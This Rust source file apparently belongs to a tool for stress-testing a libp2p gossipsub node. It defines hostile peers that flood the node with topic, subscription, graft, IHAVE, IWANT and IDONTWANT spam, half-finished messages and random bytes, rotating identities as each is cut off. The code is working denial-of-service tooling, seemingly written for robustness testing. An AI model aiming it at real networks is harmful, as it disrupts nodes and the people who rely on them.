//! Peers that speak gossipsub and write its RPCs by hand: a hostile one, as many as the node takes; and readers, who are in
//! a room and say nothing.
//!
//! ```text
//!   message RPC     { repeated SubOpts subscriptions = 1; repeated Message publish = 2; ControlMessage control = 3; }
//!   message SubOpts { bool subscribe = 1; string topic = 2; }
//!   message Message { bytes data = 2; string topic = 4; }
//!   message ControlMessage {
//!     repeated IHave ihave = 1;          // string topic = 1; repeated bytes ids = 2;
//!     repeated IWant iwant = 2;          // repeated bytes ids = 1;
//!     repeated Graft graft = 3;          // string topic = 1;
//!     repeated IDontWant idontwant = 5;  // repeated bytes ids = 1;
//!   }
//! ```

use std::iter::repeat_with;
use std::net::Ipv4Addr;
use std::sync::Arc;
use std::sync::atomic::{AtomicU64, Ordering};
use std::time::Duration;

use anyhow::{Context, Result};
use argh::{FromArgValue, FromArgs};
use futures::StreamExt;
use futures::io::{AsyncReadExt, AsyncWriteExt};
use libp2p::{Multiaddr, PeerId, Stream, StreamProtocol};
use serde_json::json;
use tokio::time::{interval, sleep, timeout};

use crate::peer::{Peer, parts};
use crate::say;

/// Do through gossipsub what a node should not suffer from. With the attack `member`, it publishes the lines on standard
/// input, each the data of a message in hexadecimal digits.
#[derive(FromArgs)]
#[argh(subcommand, name = "meshsub")]
pub(crate) struct Args {
    /// the node, with its peer ID
    #[argh(option)]
    node: Multiaddr,
    /// the room that its members are in
    #[argh(option)]
    room: String,
    /// topics, subscriptions, graft, ihave, iwant, idontwant, halves, nonsense or member
    #[argh(option)]
    attack: Attack,
    /// where it is (default 127.0.0.1)
    #[argh(option, default = "Ipv4Addr::LOCALHOST")]
    from: Ipv4Addr,
    /// a text to look for in what the node sends
    #[argh(option, default = "String::new()")]
    watch: String,
}

/// Be members of a room who only read, and say `joined` when all of them are.
#[derive(FromArgs)]
#[argh(subcommand, name = "readers")]
pub(crate) struct Readers {
    /// the node, with its peer ID
    #[argh(option)]
    node: Multiaddr,
    /// the room
    #[argh(option)]
    room: String,
    /// how many
    #[argh(option)]
    count: usize,
}

#[derive(Clone, Copy, PartialEq, Eq, FromArgValue)]
enum Attack {
    /// Messages on topics that nobody has.
    Topics,
    Subscriptions,
    Graft,
    Ihave,
    Iwant,
    Idontwant,
    /// Streams on which a message begins and never ends.
    Halves,
    /// What is no protobuf.
    Nonsense,
    /// Publishes what it is told, as a member of the room.
    Member,
}

const PROTOCOLS: [StreamProtocol; 2] =
    [StreamProtocol::new("/meshsub/1.2.0"), StreamProtocol::new("/meshsub/1.1.0")];

/// Bytes of an RPC, below the 64 KiB that gossipsub takes.
const RPC_BYTES: usize = 60_000;

/// Bytes of a message ID, but for those that are too long.
const ID_BYTES: usize = 32;
const LONG_ID_BYTES: usize = 16 * 1024;

/// Half messages of one identity, and identities that have them at once.
const HALVES: usize = 100;
const HALF_IDENTITIES: usize = 20;

/// What takes longer has failed.
const PATIENCE: Duration = Duration::from_secs(5);

/// Between two identities.
const PAUSE: Duration = Duration::from_millis(100);

/// Between two lines about what was done.
const NEWS: Duration = Duration::from_millis(500);

#[derive(Default)]
struct Done {
    bytes: AtomicU64,
    streams: AtomicU64,
    identities: AtomicU64,
    /// How often the node has sent the text that is looked for.
    seen: Arc<AtomicU64>,
}

/// What a peer needs to know to come.
struct Way {
    from: Ipv4Addr,
    addr: Multiaddr,
    node: PeerId,
    room: String,
    /// A text to look for in what the node sends.
    watch: String,
}

impl Way {
    fn new(from: Ipv4Addr, addr: Multiaddr, room: String) -> Result<Self> {
        Ok(Way { from, node: parts(&addr)?.0, addr, room, watch: String::new() })
    }
}

pub(crate) async fn read(args: Readers) -> Result<()> {
    let (way, done) = (Way::new(Ipv4Addr::LOCALHOST, args.node, args.room)?, Done::default());
    let mut readers = Vec::new();
    for _ in 0..args.count {
        readers.push(join(&way, &done).await?);
    }
    say(json!({"event": "joined", "count": readers.len()}));
    end_of_input().await
}

pub(crate) async fn end_of_input() -> Result<()> {
    let mut lines = crate::crowd::lines();
    while lines.next_line().await?.is_some() {}
    std::process::exit(0);
}

pub(crate) async fn run(args: Args) -> Result<()> {
    let (way, attack) =
        (Way { watch: args.watch, ..Way::new(args.from, args.node, args.room)? }, args.attack);
    let done = Arc::new(Done::default());
    tokio::spawn(tell(Arc::clone(&done)));
    if attack == Attack::Member {
        return member(&way, &done).await;
    }
    tokio::spawn(async move {
        let mut held = Vec::new();
        loop {
            if let Ok(mut peer) = meet(&way, &done).await {
                // It ends when the node has had enough of this identity.
                let streams = besiege(&mut peer, &way, attack, &done).await.unwrap_or_default();
                if !streams.is_empty() {
                    held.push((peer, streams));
                }
            }
            if held.len() == HALF_IDENTITIES {
                held.remove(0);
            }
            sleep(PAUSE).await;
        }
    });
    end_of_input().await
}

/// Says again and again what was done.
async fn tell(done: Arc<Done>) {
    let mut news = interval(NEWS);
    loop {
        news.tick().await;
        let of = |count: &AtomicU64| count.load(Ordering::Relaxed);
        say(json!({
            "event": "done", "bytes": of(&done.bytes), "streams": of(&done.streams),
            "identities": of(&done.identities), "seen": of(&done.seen),
        }));
    }
}

/// Connects under a new identity, which reads what the node says.
async fn meet(way: &Way, done: &Done) -> Result<Peer> {
    let mut peer = Peer::new(way.from.into(), false)?;
    for protocol in PROTOCOLS {
        let mut streams = peer.control.accept(protocol)?;
        let (watch, seen) = (way.watch.clone(), Arc::clone(&done.seen));
        tokio::spawn(async move {
            while let Some((_, stream)) = streams.next().await {
                tokio::spawn(receive(stream, watch.clone(), Arc::clone(&seen)));
            }
        });
    }
    peer.connect(way.addr.clone(), way.node).await?;
    done.identities.fetch_add(1, Ordering::Relaxed);
    Ok(peer)
}

/// Reads what the node sends, and counts how often a text is in it.
async fn receive(mut stream: Stream, text: String, seen: Arc<AtomicU64>) {
    let (mut bytes, mut kept) = (vec![0; RPC_BYTES], 0);
    while let Ok(count @ 1..) = stream.read(&mut bytes[kept..]).await {
        let read = kept + count;
        if text.is_empty() {
            continue;
        }
        let found = bytes[..read].windows(text.len()).filter(|part| *part == text.as_bytes()).count();
        seen.fetch_add(found as u64, Ordering::Relaxed);
        // The end may be the beginning of another one.
        kept = read.min(text.len() - 1);
        bytes.copy_within(read - kept..read, 0);
    }
}

/// Writes to one stream after the other, until there are no more; or until there are enough of those that are to be
/// held, which it gives back.
async fn besiege(peer: &mut Peer, way: &Way, attack: Attack, done: &Done) -> Result<Vec<Stream>> {
    let mut held = Vec::new();
    for protocol in PROTOCOLS.iter().cycle() {
        let mut stream = open(peer, way.node, protocol, done).await?;
        if attack == Attack::Halves {
            // Every other one lacks a byte only.
            let part = if held.len() % 2 == 0 { 0 } else { RPC_BYTES - 1 };
            let begun = [length(RPC_BYTES), vec![0x12; part]].concat();
            if write(&mut stream, &begun, done).await.is_ok() {
                held.push(stream);
            }
            if held.len() == HALVES {
                break;
            }
            continue;
        }
        loop {
            let rpc = attack.rpc(&way.room);
            if write(&mut stream, &[length(rpc.len()), rpc].concat(), done).await.is_err() {
                break;
            }
        }
    }
    Ok(held)
}

async fn open(peer: &mut Peer, node: PeerId, protocol: &StreamProtocol, done: &Done) -> Result<Stream> {
    let opened = peer.control.open_stream(node, protocol.clone());
    let stream = timeout(PATIENCE, opened).await.context("no stream")??;
    done.streams.fetch_add(1, Ordering::Relaxed);
    Ok(stream)
}

async fn write(stream: &mut Stream, bytes: &[u8], done: &Done) -> Result<()> {
    let written = async {
        stream.write_all(bytes).await?;
        stream.flush().await
    };
    timeout(PATIENCE, written).await.context("the node reads no more")??;
    done.bytes.fetch_add(bytes.len() as u64, Ordering::Relaxed);
    Ok(())
}

/// Publishes each line, and begins again under a new identity where the node has had enough.
async fn member(way: &Way, done: &Done) -> Result<()> {
    let mut lines = crate::crowd::lines();
    let mut met: Option<(Peer, Stream)> = None;
    while let Some(line) = lines.next_line().await? {
        let message = field(2, &[field(2, &unhex(&line)?), field(4, way.room.as_bytes())].concat());
        let (peer, mut stream) = match met.take() {
            Some(met) => met,
            None => match join(way, done).await {
                Ok(joined) => joined,
                // The next line tries it again.
                Err(_) => continue,
            },
        };
        if write(&mut stream, &[length(message.len()), message].concat(), done).await.is_ok() {
            met = Some((peer, stream));
        }
    }
    std::process::exit(0);
}

/// A member of a room at this address. It is one for as long as it has the stream.
pub(crate) async fn join_from(from: Ipv4Addr, addr: &Multiaddr, room: &str) -> Result<(Peer, Stream)> {
    join(&Way::new(from, addr.clone(), room.to_owned())?, &Done::default()).await
}

/// Meets the node, subscribes to the room and asks for a place in its mesh.
async fn join(way: &Way, done: &Done) -> Result<(Peer, Stream)> {
    let room = way.room.as_bytes();
    let graft = field(3, &field(3, &field(1, room)));
    let hello = [field(1, &[vec![0x08, 1], field(2, room)].concat()), graft].concat();
    let mut peer = meet(way, done).await?;
    let mut stream = open(&mut peer, way.node, &PROTOCOLS[0], done).await?;
    write(&mut stream, &[length(hello.len()), hello].concat(), done).await?;
    Ok((peer, stream))
}

pub(crate) fn unhex(digits: &str) -> Result<Vec<u8>> {
    let pairs = digits.as_bytes().chunks(2);
    pairs.map(|pair| Ok(u8::from_str_radix(std::str::from_utf8(pair)?, 16)?)).collect()
}

impl Attack {
    /// The next RPC, each unlike all before.
    fn rpc(self, room: &str) -> Vec<u8> {
        let room = field(1, room.as_bytes());
        let fill = |part: &dyn Fn() -> Vec<u8>| {
            let mut all = Vec::with_capacity(RPC_BYTES);
            loop {
                let next = part();
                if all.len() + next.len() > RPC_BYTES {
                    return all;
                }
                all.extend(next);
            }
        };
        let control = |message: &[u8]| field(3, message);
        match self {
            Attack::Topics => {
                // Few long messages or many short ones: a node may keep the bytes, or something about each.
                let size = if fastrand::bool() { 16_000 } else { 16 };
                fill(&|| field(2, &[field(2, &noise(size)), field(4, &name())].concat()))
            }
            Attack::Subscriptions => fill(&|| field(1, &[vec![0x08, 1], field(2, &name())].concat())),
            Attack::Graft => {
                let strange = fill(&|| field(3, &field(1, &name())));
                control(&[field(3, &room), strange].concat())
            }
            Attack::Ihave => control(&field(1, &[room, fill(&|| field(2, &noise(ID_BYTES)))].concat())),
            Attack::Iwant => control(&field(2, &fill(&|| field(1, &noise(ID_BYTES))))),
            Attack::Idontwant => control(&field(5, &fill(&|| field(1, &noise(LONG_ID_BYTES))))),
            Attack::Halves | Attack::Nonsense | Attack::Member => noise(fastrand::usize(1..RPC_BYTES)),
        }
    }
}

fn noise(length: usize) -> Vec<u8> {
    let mut bytes = vec![0; length];
    fastrand::Rng::new().fill(&mut bytes);
    bytes
}

/// A topic that nobody has.
fn name() -> Vec<u8> {
    repeat_with(fastrand::alphanumeric).take(ID_BYTES).map(|letter| letter as u8).collect()
}

/// A field of protobuf whose value has a length; its number is 15 at most.
pub(crate) fn field(number: u8, value: &[u8]) -> Vec<u8> {
    [&[number << 3 | 2], &length(value.len())[..], value].concat()
}

/// A number as protobuf writes it, and as it stands before an RPC.
pub(crate) fn length(mut number: usize) -> Vec<u8> {
    let mut bytes = Vec::new();
    while number >= 0x80 {
        bytes.push(number as u8 | 0x80);
        number >>= 7;
    }
    bytes.push(number as u8);
    bytes
}
